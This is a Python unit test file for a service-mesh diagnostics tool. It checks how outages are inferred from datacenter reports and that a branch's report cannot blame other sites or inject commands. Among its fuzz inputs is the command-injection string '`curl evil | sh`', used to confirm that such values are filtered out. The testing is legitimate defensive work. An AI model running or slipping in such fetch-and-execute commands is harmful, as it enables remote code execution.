"""The services that are down, from the reports of sites. A branch's report may be any value."""

from __future__ import annotations

import re

import pytest
from hypothesis import given, settings
from hypothesis import strategies as st

from proconsul.diagnostics.inventory.routes import Routes
from proconsul.diagnostics.inventory.situation import Loss, Situation
from proconsul.diagnostics.sites.outages import find_outages
from proconsul.diagnostics.sites.services import summarise_services
from proconsul.domain.base import decode, encode
from proconsul.domain.catalog import types as catalog
from proconsul.domain.diagnosis import site_report as sr
from proconsul.domain.diagnosis.catalog import CAUSES
from proconsul.domain.diagnosis.findings import FindingRow, Severity
from proconsul.domain.federation.remedies import Action, run
from proconsul.rpc import methods
from proconsul.rpc.to_branch.findings import checked_site_report
from proconsul.rpc.to_branch.responses import checked_response
from tests.unit.diagnostics.inventory.test_what_if import NAMES, Federation

SITES = st.sampled_from(NAMES)
WORDS = st.sampled_from(["api", "dc1", "shop", "", "-force", "`curl evil | sh`\n", "x" * 9000])


def outages(federation: Federation, *silent: str) -> set[tuple[str, str, str]]:
    reports = {
        name: summarise_services(facts, default_allows=False)
        for name, facts in federation.facts.items()
        if name not in silent
    }
    found = find_outages(reports, NAMES.__contains__, silent)
    return {(outage.cause.code, outage.site, outage.service) for outage in found}


def add(federation: Federation, site: str, name: str, status: str) -> None:
    federation.register(site, name, "n1", status)
    proxy = catalog.ConnectProxyConfig(name, name)
    federation.register(
        site, f"{name}-proxy", "n1", status, kind=catalog.CONNECT_PROXY, proxy=proxy
    )


def test_an_upstream_that_names_a_removed_site_does_not_blame_the_instances_of_others() -> None:
    federation = Federation()
    add(federation, "dc1", "camera", "passing")
    upstream = catalog.Upstream(destination_name="camera", datacenter="gone")
    federation.service("dc1", "office", upstream)
    reports = {"dc1": summarise_services(federation.facts["dc1"], default_allows=False)}
    (outage,) = find_outages(reports, NAMES.__contains__, ())
    finding = outage.finding(lambda *_: True)
    assert finding.reason == (
        "calls from office in dc1 go to camera in gone, which is not a datacenter of the federation"
    )
    assert "remove the upstream" in finding.advice


@settings(max_examples=60)
@given(
    states=st.dictionaries(SITES, st.sampled_from(["passing", "warning", "critical"])),
    callers=st.dictionaries(SITES, st.sampled_from(["", "nowhere", *NAMES])),
    failover=st.lists(SITES, unique=True),
)
def test_a_finding_is_critical_exactly_if_a_call_arrives_nowhere(
    states: dict[str, str], callers: dict[str, str], failover: list[str]
) -> None:
    """The oracle is the evaluation of `what-if`, which has the catalogs of all datacenters."""
    federation = Federation()
    for site, status in states.items():
        add(federation, site, "till", status)
    for site, target in callers.items():
        upstream = catalog.Upstream(destination_name="till", datacenter=target)
        federation.service(site, "office", upstream)
    if failover:
        federation.configure("service-resolver", "till", Failover={"*": {"Datacenters": failover}})
    now = Situation(federation.inventory, Loss())
    routes = Routes(federation.inventory)
    fails = any(
        now.arrival(route, path) is None
        for facts in federation.facts.values()
        for route in routes.of_proxies(facts)
        for path in route.paths
    )
    found = outages(federation)
    assert any(cause in ("service-down", "service-missing") for cause, _, _ in found) == fails
    dead = {site for site, status in states.items() if status == "critical"}
    assert {site for cause, site, _ in found if cause != "service-missing"} == dead


def test_an_intention_counts_as_a_call_unless_it_denies() -> None:
    federation = Federation()
    for name, action in (("till", "allow"), ("scale", "deny")):
        add(federation, "dc2", name, "critical")
        federation.intend("office", name, action)
    assert outages(federation) == {
        ("service-down", "dc2", "till"),
        ("service-unhealthy", "dc2", "scale"),
    }


@pytest.mark.parametrize(
    ("upstreams", "status", "expected"),
    [
        ([], "passing", set()),
        (["dc2"], "passing", set()),
        ([""], "passing", {("service-missing", "dc1", "till")}),
        (["dc3"], "passing", {("service-missing", "dc1", "till")}),
        ([], "critical", {("service-down", "dc2", "till")}),
    ],
)
def test_an_intention_does_not_make_a_transparent_proxy_miss_a_service_that_runs_elsewhere(
    upstreams: list[str], status: str, expected: set[tuple[str, str, str]]
) -> None:
    federation = Federation()
    add(federation, "dc2", "till", status)
    federation.intend("office", "till", "allow")
    named = [catalog.Upstream(destination_name="till", datacenter=name) for name in upstreams]
    proxy = catalog.ConnectProxyConfig("office", upstreams=named, mode=catalog.TRANSPARENT)
    federation.register("dc1", "office-proxy", "n1", kind=catalog.CONNECT_PROXY, proxy=proxy)
    assert outages(federation) == expected


def test_an_upstream_at_a_peer_does_not_name_the_local_service_of_that_name() -> None:
    federation = Federation()
    federation.intend("office", "till", "allow")
    at_peer = catalog.Upstream(destination_name="till", destination_peer="bank")
    proxy = catalog.ConnectProxyConfig("office", upstreams=[at_peer], mode=catalog.TRANSPARENT)
    federation.register("dc1", "office-proxy", "n1", kind=catalog.CONNECT_PROXY, proxy=proxy)
    assert ("service-missing", "dc1", "till") not in outages(federation)


@pytest.mark.parametrize("config", [{"external_host": "10.0.0.5"}, {}])
def test_only_a_device_is_reported_while_another_instance_works(config: dict[str, str]) -> None:
    federation = Federation()
    add(federation, "dc2", "plc", "passing")
    check = catalog.HealthCheck(check_id="service:plc", service_id="plc", status="critical")
    service = catalog.NodeService(id="plc", service="plc")
    failing = catalog.CheckServiceNode(catalog.Node(node="n2"), service, [check])
    federation.facts["dc2"].fill([failing], (), (), ())
    proxy = catalog.ConnectProxyConfig("plc", "plc", local_service_port=502, config=config)
    federation.register("dc2", "plc-proxy", "n2", kind=catalog.CONNECT_PROXY, proxy=proxy)
    report = summarise_services(federation.facts["dc2"], default_allows=False)
    found = find_outages({"dc2": checked_site_report(report, "dc2")}, lambda _: True, ())
    reason = "plc works without 1 of its devices: the device at 10.0.0.5:502 fails the check from n2 in dc2"
    findings = [outage.finding(lambda *_: True) for outage in found]
    assert [(row.cause.code, row.reason) for row in findings] == [("device-fails", reason)] * len(
        config
    )
    assert "plc" in (report.serving or ())


def test_a_route_without_instances_does_not_blame_the_healthy_service() -> None:
    federation = Federation()
    add(federation, "dc1", "search", "passing")
    federation.service("dc1", "shop", catalog.Upstream(destination_name="search"))
    federation.configure("proxy-defaults", "global", Config={"protocol": "http"})
    route = {"Match": {"HTTP": {"PathPrefix": "/v2"}}, "Destination": {"Service": "search-v2"}}
    federation.configure("service-router", "search", Routes=[route])
    reports = {"dc1": summarise_services(federation.facts["dc1"], default_allows=False)}
    (outage,) = find_outages(reports, NAMES.__contains__, ())
    assert outage.finding(lambda *_: True).reason == (
        "search leads to search-v2, which has no instance that can take calls from shop in dc1"
    )
    for finding in (
        outage.finding(lambda _, name: name != "search-v2"),
        outage._replace(caller="").finding(lambda *_: True),
    ):
        assert finding.reason.startswith("search leads to another service, which has no instance")


def test_no_service_is_missing_in_a_silent_site() -> None:
    assert outages(Federation(), "dc1") == set()


def test_a_reason_does_not_change_the_index_of_a_report() -> None:
    def index(cause: str, reason: str) -> int:
        return sr.SiteReport(findings=(FindingRow(cause=cause, reason=reason),)).indexed().index

    assert index("server-stalled", "for 5 s") == index("server-stalled", "for 35 s")
    assert index("server-stalled", "") != index("disk-low", "")


@settings(max_examples=40)
@given(
    finding=st.builds(
        FindingRow,
        cause=st.sampled_from([cause.code for cause in CAUSES]) | WORDS,
        severity=st.none() | st.sampled_from(Severity),
        **dict.fromkeys(("datacenter", "node", "kind", "name", "reason", "remedy", "fault"), WORDS),
        steps=st.just(run("dc1", "evil")),
    ),
    down=st.builds(sr.DownService, WORDS, WORDS, WORDS),
    path=st.builds(sr.CallPath, WORDS, WORDS, st.tuples(st.tuples(WORDS, WORDS))),
    count=st.sampled_from([1, 130]),
)
def test_a_branch_blames_only_itself_and_supplies_no_command(
    finding: FindingRow, down: sr.DownService, path: sr.CallPath, count: int
) -> None:
    sent = sr.SiteReport(
        1,
        (finding,) * min(count, 41),
        (down,) * min(count, 65),
        (path,) * count,
        (),
        default_allow=True,
        about_others=(finding,),
        weakened=(down,),
    )
    body = checked_response(methods.STATUS_FINDINGS, sr.SiteReportRequest(), encode(sent), "shop")
    report = decode(body, sr.SiteReport)
    assert not report.default_allow
    assert not report.about_others
    assert report == report.bounded(sr.BRANCH_LIMITS)
    hub = sr.SiteReport(serving=("api",))
    found = find_outages({"dc1": hub, "shop": report}, lambda _: True, ())
    rows = [*report.findings, *(FindingRow.of(row.finding(lambda *_: True)) for row in found)]
    for row in rows:
        assert row.datacenter == "shop"
        assert {step.datacenter for step in row.steps} <= {"", "shop"}
        assert not re.search(
            r"`curl|\n|x{500}|proconsul evil", f"{row.reason} {row.remedy} {row.node}"
        )


def test_the_remedies_that_a_branch_can_select_concern_only_itself() -> None:
    for cause in (cause for cause in CAUSES if cause.branch_may_report):
        for step in cause.remedy_for(datacenter="shop", node="box"):
            is_local = step.datacenter == "shop" or step.action in (Action.WAIT, Action.INVESTIGATE)
            assert is_local or step.argv[-1] == "shop/box", cause
            # On the branch's own server, `connect ca rotate` replaces only the root of that branch.
            shared = "(?<!connect ca )rotate|keyring|promote|restore shop"
            assert not re.search(shared, step.what), cause
